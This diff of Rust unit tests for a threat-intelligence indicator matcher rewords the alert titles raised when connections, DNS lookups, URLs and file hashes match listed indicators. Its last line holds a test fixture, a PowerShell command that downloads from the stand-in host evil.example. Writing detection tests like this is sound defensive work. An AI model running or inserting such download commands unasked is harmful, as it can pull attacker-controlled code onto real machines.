@@ -38,11 +38,14 @@ fn outbound_connection_is_more_severe_than_inbound() {
     );
     assert_eq!(
         titles("10.0.0.5", "2a00::9", ConnState::S0),
-        one("Attempt to reach listed host 2a00::9 (feed)", Severity::Medium)
+        one("Connection attempt to listed host 2a00::9 (feed)", Severity::Medium)
     );
     assert_eq!(
         titles("203.0.113.7", "10.0.0.5", ConnState::SF),
-        one("Contact from listed address 203.0.113.0/24 (feed)", Severity::Informational)
+        one(
+            "Inbound connection from listed address 203.0.113.0/24 (feed)",
+            Severity::Informational
+        )
     );
     assert!(titles("10.0.0.5", "203.0.114.7", ConnState::SF).is_empty());
     let logon = Authentication { outcome: AuthOutcome::Success, ..Authentication::default() };
@@ -65,11 +68,11 @@ fn domains_urls_and_hashes_match_event_fields() {
     };
     assert_eq!(
         found(dns("A.EVIL.example.", "198.51.100.2"))[0].0,
-        "Lookup of listed domain evil.example (feed)"
+        "DNS query for listed domain evil.example (feed)"
     );
     assert_eq!(
         found(dns("a.example", "203.0.113.9"))[0].0,
-        "Lookup led to listed host 203.0.113.9 (feed)"
+        "DNS response with listed host 203.0.113.9 (feed)"
     );
     assert!(found(dns("notevil.example", "198.51.100.2")).is_empty());
     let name = Some("x.evil.example".into());
@@ -83,7 +86,7 @@ fn domains_urls_and_hashes_match_event_fields() {
     };
     assert_eq!(
         http("good.example:8080", "/bad?x=1")[0].0,
-        "Request of listed URL http://good.example/bad?x=1 (feed)"
+        "Request to listed URL http://good.example/bad?x=1 (feed)"
     );
     assert_eq!(http("proxy.example", "http://good.example/bad?x=1").len(), 1);
     assert_eq!(http("c.example", "/d?session=7").len(), 1);
@@ -95,7 +98,7 @@ fn domains_urls_and_hashes_match_event_fields() {
     record.extra.push(("EventID".into(), Value::Int(1)));
     assert_eq!(
         hit_titles(&set, &record),
-        [(format!("Listed file run {sha1} (feed)"), Severity::Critical)]
+        [(format!("Execution of listed file {sha1} (feed)"), Severity::Critical)]
     );
     record.extra.clear();
     let command = "powershell -c \"iwr http://evil.example/a; ping 203.0.113.9.\"";
